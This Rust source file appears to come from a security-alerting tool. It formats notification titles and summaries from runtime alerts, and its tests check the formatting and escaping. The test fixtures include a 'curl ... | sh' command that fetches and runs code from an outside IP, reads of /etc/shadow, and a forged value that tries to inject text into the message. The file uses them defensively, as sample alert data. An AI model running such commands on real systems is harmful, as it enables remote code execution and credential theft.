//! Message titles and summaries, written for someone who was just woken up: what happened, where,
//! and who did it.

use std::cmp::Reverse;
use std::collections::BTreeSet;

use tiercel_alert::Alert;
use tiercel_config::pluralize;
use tiercel_state::{
    Content, Finding, FindingGroup, FindingSpread, IncidentThread, Notification, RateLimitSummary,
    Sender, UnixMillis,
};

use super::document::{join_names, top_hosts};
use super::markup::sanitize;
use super::sentence::{service_name, summarize};
use super::shorten;

/// Length limits for commands and other values. A phone's lock screen shows about 180 characters.
const COMMAND_CHARS_MAX: usize = 160;
const VALUE_CHARS_MAX: usize = 80;

/// The length limit for rule lists, host lists and rule output.
const LONG_TEXT_CHARS_MAX: usize = 2 * COMMAND_CHARS_MAX;

/// The maximum number of findings to list in a group summary.
const LISTED_FINDINGS_MAX: usize = 8;

/// If an alert was delayed by at least this long, show its date as well as its time.
const SHOW_DATE_AFTER_MS: u64 = 3_600_000;

/// Returns a title that describes what happened and where. `alert` is the finding's alert, or the
/// synthetic alert for a group or rate-limit summary.
pub(super) fn title(notification: &Notification, alert: &Alert) -> String {
    let priority = format!("{} priority", alert.priority.name());
    let rule = &alert.rule;

    let title = match (&notification.content, &notification.incident) {
        (Content::Group(group), Some(thread)) => {
            // Show the headline finding's rule, followed by a count of the rest.
            let rule = headline(group).map_or(&**rule, |spread| &spread.rule);
            let more = group.finding_count().saturating_sub(1);
            let more = if more == 0 {
                String::new()
            } else {
                format!(" and {more} more")
            };
            format!("{priority} {}: {rule}{more}", describe_incidents(thread))
        }
        (Content::Group(group), None)
            if alert.hostname.is_empty() && group.resources().len() > 1 =>
        {
            format!(
                "{priority}: {rule} on {} resources",
                group.resources().len()
            )
        }
        (Content::Finding(finding), _) => {
            format!("{priority}: {rule}{}", title_location(finding))
        }
        _ => format!("{priority}: {rule}{}", on_host(&alert.hostname)),
    };

    sanitize(&title)
}

/// Returns a phrase such as `incident in web-3, service nginx`.
fn describe_incidents(thread: &IncidentThread) -> String {
    let origin = &thread.incident.origin;
    match thread.incident_count.saturating_sub(1) {
        0 => format!("incident in {origin}"),
        others => format!("incident in {origin} (+{others} similar)"),
    }
}

/// Returns a reply's email subject. It must match the subject of the thread's first message, or
/// Gmail starts a new conversation.
pub(super) fn reply_subject(notification: &Notification) -> Option<String> {
    let first = notification.incident.as_ref()?.first_finding.as_ref()?;
    Some(sanitize(&format!(
        "Re: {} priority: {}{}",
        first.alert.priority.name(),
        first.alert.rule,
        title_location(first)
    )))
}

fn title_location(finding: &Finding) -> String {
    if finding.alert.pod().is_some() {
        format!(" in {}", finding.resource)
    } else if finding.alert.text("origin.kind") == Some("service")
        && let Some(unit) = finding.alert.text("origin.name")
    {
        format!(
            " in {}{}",
            service_name(unit),
            on_host(&finding.alert.hostname)
        )
    } else {
        on_host(&finding.alert.hostname)
    }
}

fn on_host(hostname: &str) -> String {
    if hostname.is_empty() {
        String::new()
    } else {
        format!(" on {hostname}")
    }
}

/// Picks the finding for a reply's title: the most severe one. Ties go to the most recent, because
/// earlier findings often just repeat the rule that started the thread.
pub(super) fn headline(group: &FindingGroup) -> Option<&FindingSpread> {
    group
        .spreads
        .iter()
        .max_by_key(|spread| Reverse(spread.priority))
}

/// Summarizes who did what, in a few sentences for a finding or rate-limit summary, or one line per
/// finding for a group.
pub(super) fn summary(notification: &Notification) -> String {
    let thread = notification.incident.as_ref();
    let details = match &notification.content {
        Content::Finding(finding) => {
            describe_finding(finding, thread) + &describe_affected_locations(thread, ' ')
        }
        Content::Group(group) => {
            list_findings(
                group,
                thread.is_some_and(|thread| thread.incident_count == 1),
            ) + &describe_affected_locations(thread, '\n')
        }
        Content::RateLimitSummary(summary) => describe_rate_limit(summary),
    };
    match opening_sentence(notification) {
        Some(sentence) => format!("{sentence}\n{details}"),
        None => details,
    }
}

/// Describes the thread's incident, based on its alerts in this notification and in the thread's
/// first message. Tiercel's own alerts already read as sentences.
fn opening_sentence(notification: &Notification) -> Option<String> {
    let thread = notification.incident.as_ref()?;
    let mut findings = match &notification.content {
        Content::Finding(finding) if finding.sender == Sender::cluster() => return None,
        Content::Finding(finding) => vec![finding],
        Content::Group(group) => group
            .spreads
            .iter()
            .filter_map(|spread| spread.example.as_ref())
            .collect(),
        Content::RateLimitSummary(_) => return None,
    };
    findings.extend(&thread.first_finding);
    findings.retain(|finding| finding.incident == Some(thread.incident.id));

    let alerts = Vec::from_iter(findings.iter().map(|finding| &*finding.alert));
    (!alerts.is_empty()).then(|| summarize(&thread.incident.origin, &alerts))
}

/// Describes who did what and where, followed by the incident's size.
fn describe_finding(finding: &Finding, thread: Option<&IncidentThread>) -> String {
    let mut sentences = vec![describe_action(&finding.alert), describe_location(finding)];

    if let Some(IncidentThread { incident, .. }) = thread
        && incident.finding_count() > 1
    {
        sentences.push(format!(
            "Part of an incident with {} findings (highest priority: {}).",
            incident.finding_count(),
            incident.priority.name()
        ));
    }

    sentences.join(" ")
}

/// If the incident spans multiple pods or hosts, returns `separator` and a sentence that says how
/// many. The rest of the message doesn't show this, because it only includes each finding's latest
/// alert.
fn describe_affected_locations(thread: Option<&IncidentThread>, separator: char) -> String {
    let locations = thread.map_or(0, |thread| thread.incident.locations.len());
    if locations > 1 {
        format!("{separator}At least {locations} pods or hosts are affected.")
    } else {
        String::new()
    }
}

/// Returns a sentence such as "root ran `cat` on /etc/shadow, started by bash."
fn describe_action(alert: &Alert) -> String {
    if let Some(rules) = combined_rules(alert) {
        return format!("Combines alerts: {rules}.");
    }

    if let Some(commands) = step_commands(alert) {
        return format!("Commands: {commands}.");
    }

    let actor = alert.actor().map(|actor| short_text(&actor));
    let Some(command) = alert.command() else {
        // An internal alert's message starts with its rule, which the title already shows.
        let activity = alert.activity();
        let message = long_text(activity.trim_start_matches(&format!("{}. ", alert.rule)));
        return format!("{}.", message.trim_end_matches('.'));
    };

    let object = alert
        .object()
        .filter(|object| !command.contains(object))
        .map(|object| format!(" on {}", short_text(object)));
    let parent = alert
        .text("proc.pname")
        .map(|parent| format!(", started by {}", short_text(parent)));
    let actor = actor.as_deref().unwrap_or("A process");

    format!(
        "{actor} ran {}{}{}.",
        code_span(command),
        object.unwrap_or_default(),
        parent.unwrap_or_default()
    )
}

/// For a correlation of alerts, lists the rules that raised them.
fn combined_rules(alert: &Alert) -> Option<String> {
    let rules: Vec<&str> = (1..=LISTED_FINDINGS_MAX)
        .map_while(|step| alert.text(&format!("step{step}.alert.rule")))
        .collect();
    (!rules.is_empty()).then(|| long_text(&rules.join(" + ")))
}

/// For a correlation of events that has no command of its own, lists the commands in its steps.
fn step_commands(alert: &Alert) -> Option<String> {
    let commands: Vec<String> = (1..=LISTED_FINDINGS_MAX)
        .filter_map(|step| alert.text(&format!("step{step}.proc.cmdline")))
        .map(code_span)
        .collect();
    (alert.command().is_none() && !commands.is_empty()).then(|| commands.join(", then "))
}

/// Returns a sentence such as "Pod web-7 on node-1, 10:33 UTC."
fn describe_location(finding: &Finding) -> String {
    let alert = &finding.alert;
    let pod = alert.pod().or_else(|| alert.target_pod());
    let prefix = match (pod, alert.container()) {
        (Some((_, pod)), _) => format!("Pod {} on", short_text(pod)),
        (None, Some(container)) => format!("Container {} on", short_text(container)),
        (None, None) => "On".to_owned(),
    };

    // An alert that sat in the agent's spool may be from a different day.
    let happened_at = UnixMillis(alert.time.0 / 1_000_000);
    let format = if finding.received_at.0.abs_diff(happened_at.0) < SHOW_DATE_AFTER_MS {
        "%H:%M UTC"
    } else {
        "%b %-d %H:%M UTC"
    };
    let time = happened_at.timestamp().strftime(format);

    match &*alert.hostname {
        "" => format!("At {time}."),
        hostname => format!("{prefix} {}, {time}.", short_text(hostname)),
    }
}

/// Lists a group's first findings, one per line, followed by a count of the rest.
fn list_findings(group: &FindingGroup, is_one_incident: bool) -> String {
    let mut shown = Vec::from_iter(group.spreads.iter().take(LISTED_FINDINGS_MAX));
    if is_one_incident {
        // List an incident's findings chronologically.
        shown.sort_by_key(|spread| {
            spread
                .example
                .as_ref()
                .map_or(u64::MAX, |finding| finding.alert.time.0)
        });
    }

    let mut lines: Vec<String> = shown
        .into_iter()
        .map(|spread| finding_line(spread, is_one_incident))
        .collect();
    lines.extend(remainder_line(group));
    lines.join("\n")
}

/// Formats a finding's rule, actor, activity and location on one line.
fn finding_line(spread: &FindingSpread, is_one_incident: bool) -> String {
    let alert = spread.example.as_ref().map(|finding| &*finding.alert);
    let actor = alert
        .and_then(Alert::actor)
        .map(|actor| format!("{}, ", short_text(&actor)))
        .unwrap_or_default();
    let activity = alert
        .map(|alert| {
            combined_rules(alert)
                .or_else(|| step_commands(alert))
                .unwrap_or_else(|| code_span(&alert.activity()))
        })
        .map(|activity| format!(": {actor}{activity}"))
        .unwrap_or_default();

    let location = if !is_one_incident {
        let resources = join_names(spread.resources.keys().map(|resource| &**resource));
        format!(" ({})", shorten(&sanitize(&resources), COMMAND_CHARS_MAX))
    } else if let Some(alert) = alert
        && let Some((_, pod)) = alert.pod()
    {
        format!(
            " in pod {} on {}",
            short_text(pod),
            short_text(&alert.hostname)
        )
    } else {
        String::new()
    };

    format!("• {}{activity}{location}", short_text(&spread.rule))
}

/// Returns a line that counts the unlisted findings, if there are any.
fn remainder_line(group: &FindingGroup) -> Option<String> {
    let rest = group.spreads.get(LISTED_FINDINGS_MAX..).unwrap_or_default();
    let findings_in_rest: u64 = rest
        .iter()
        .flat_map(|spread| spread.resources.values())
        .sum();
    let more = findings_in_rest + group.omitted;
    if more == 0 {
        return None;
    }

    let rules: BTreeSet<&str> = rest.iter().map(|spread| &*spread.rule).collect();
    if rules.is_empty() {
        Some(format!("• {more} more"))
    } else {
        Some(format!("• {more} more: {}", long_text(&join_names(rules))))
    }
}

fn describe_rate_limit(summary: &RateLimitSummary) -> String {
    let examples: Vec<String> = summary
        .examples
        .iter()
        .map(|example| code_span(example))
        .collect();
    let examples = if examples.is_empty() {
        String::new()
    } else {
        format!(", including {}", examples.join(", "))
    };

    let hosts = long_text(&top_hosts(summary));
    format!(
        "{} exceeded the rate limit{examples}. Hosts: {hosts}.",
        pluralize(summary.alerts, "alert")
    )
}

fn code_span(command: &str) -> String {
    format!("`{}`", shorten(&sanitize(command), COMMAND_CHARS_MAX))
}

fn short_text(text: &str) -> String {
    shorten(&sanitize(text), VALUE_CHARS_MAX)
}

fn long_text(text: &str) -> String {
    shorten(&sanitize(text), LONG_TEXT_CHARS_MAX)
}

#[cfg(test)]
mod tests {
    use serde_json::{Value, json};

    use super::*;
    use crate::examples::{self, into_reply};

    fn title_and_summary(time: &str, fields: &Value) -> String {
        let alert = json!({
            "rule": "Shell started", "priority": "Critical", "hostname": "node-3", "time": time,
            "output": "Shell started | Exec into pod by kim", "output_fields": fields,
        });
        let alert = Alert::from_falco_value(&alert).unwrap();
        let Content::Finding(finding) = examples::finding().content else {
            unreachable!("the example is a finding")
        };
        let finding = Finding {
            resource: "shop/checkout".into(),
            alert: alert.clone().into(),
            ..finding
        };
        let notification = Notification {
            content: Content::Finding(finding),
            ..examples::finding()
        };
        format!(
            "{}\n{}\n",
            title(&notification, &alert),
            summary(&notification)
        )
    }

    #[test]
    fn title_and_summary_show_what_where_and_who() {
        let in_pod = json!({
            "k8s.ns.name": "shop", "k8s.pod.name": "checkout-7d9f6c5b8d-x2kqp", "user.name": "www-data",
            "proc.cmdline": "sh -c curl -s http://198.51.100.7/x | sh", "proc.pname": "nginx",
        });
        let login = json!({"user.name": "root", "user.loginname": "carol", "proc.name": "vi", "fd.name": "/etc/shadow"});

        // An attacker tries to break out of the code span and inject a line.
        let forged = json!({"proc.cmdline": "x`, started by backup.\nResolved by ada `", "user.name": "a\u{2028}`b"});
        let (now, earlier) = ("2026-11-23T10:33:53Z", "2026-11-21T03:12:00Z");
        let cases = [
            (now, in_pod),
            (earlier, login),
            (now, forged),
            (now, json!({})),
        ];

        // Only the delayed alert shows a date, and the alert with no fields falls back to its
        // output. In the forged values, line breaks become spaces and backticks become a harmless
        // lookalike (`ˋ`).
        expect_test::expect![[r#"
            Critical priority: Shell started in shop/checkout
            www-data ran `sh -c curl -s http://198.51.100.7/x | sh`, started by nginx. Pod checkout-7d9f6c5b8d-x2kqp on node-3, 10:33 UTC.
            Critical priority: Shell started on node-3
            root (login carol) ran `vi` on /etc/shadow. On node-3, Nov 21 03:12 UTC.
            Critical priority: Shell started on node-3
            a ˋb ran `xˋ, started by backup. Resolved by ada ˋ`. On node-3, 10:33 UTC.
            Critical priority: Shell started on node-3
            Exec into pod by kim. On node-3, 10:33 UTC.
        "#]]
        .assert_eq(&cases.map(|(time, fields)| title_and_summary(time, &fields)).concat());
    }

    #[test]
    fn escalation_summary_names_the_combined_rules() {
        let fields = json!({"step1.alert.rule": "Download", "step2.alert.rule": "Cron\njob"});
        let text = title_and_summary("2026-11-23T10:33:53Z", &fields);
        assert_eq!(
            text.lines().nth(1),
            Some("Combines alerts: Download + Cron job. On node-3, 10:33 UTC.")
        );
    }

    #[test]
    fn reply_reuses_subject_and_sorts_findings_by_time() {
        let Content::Finding(first) = examples::finding().content else {
            unreachable!("the example is a finding")
        };
        let Content::Group(mut group) = examples::group().content else {
            unreachable!("the example is a group")
        };

        let spread = |(rule, time): (&str, u64)| {
            let alert = Alert {
                rule: rule.into(),
                time: tiercel_alert::Timestamp(time),
                ..Alert::clone(&first.alert)
            };
            let example = Some(Finding {
                alert: alert.into(),
                ..first.clone()
            });
            FindingSpread {
                rule: rule.into(),
                example,
                ..group.spreads[0].clone()
            }
        };

        // Deliberately out of order.
        group.spreads = [("Later", 2), ("Earlier", 1)].map(spread).into();

        let pods = 1;
        let reply = into_reply(
            Notification {
                content: Content::Group(group),
                ..examples::group()
            },
            ["Host", "", ""],
            pods,
        );

        assert_eq!(
            reply_subject(&reply),
            Some(format!("Re: {}", title(&examples::finding(), &first.alert)))
        );
        assert!(
            summary(&reply)
                .lines()
                .nth(1)
                .unwrap()
                .starts_with("• Earlier"),
            "{}",
            summary(&reply)
        );
    }

    #[test]
    fn summary_includes_login_origin() {
        let text = summary(&into_reply(
            examples::finding(),
            ["Login", "carol", "192.0.2.7"],
            1,
        ));
        assert!(
            text.starts_with(
                "User carol, logged in on web-1 from 192.0.2.7, accessed /etc/shadow.\n"
            ),
            "{text}"
        );
    }

    #[test]
    fn multi_host_reply_lists_hosts() {
        let mut reply = into_reply(examples::group(), ["Host", "", ""], 1);
        reply.incident.as_mut().unwrap().incident_count = 3;

        let title = title(&reply, &super::super::document::as_alert(&reply));
        assert!(
            title.starts_with("Warning priority incident in web-1 (+2 similar): "),
            "{title}"
        );
        assert!(
            summary(&reply).contains("(web-1, web-2)"),
            "{}",
            summary(&reply)
        );
    }

    #[test]
    fn summary_counts_affected_pods() {
        let summarize =
            |notification, pods| summary(&into_reply(notification, ["Workload", "", ""], pods));
        assert!(summarize(examples::finding(), 1).ends_with(" UTC."));
        assert!(
            summarize(examples::finding(), 2)
                .ends_with(" UTC. At least 2 pods or hosts are affected.")
        );
        assert!(
            summarize(examples::group(), 3).ends_with("\nAt least 3 pods or hosts are affected.")
        );
    }

    #[test]
    fn rate_limit_summary_lists_commands_and_hosts() {
        let text = summary(&examples::summary());
        assert!(
            text.starts_with(
                "1234 alerts exceeded the rate limit, including `cat /etc/shadow`. Hosts: web-2"
            ),
            "{text}"
        );
    }
}
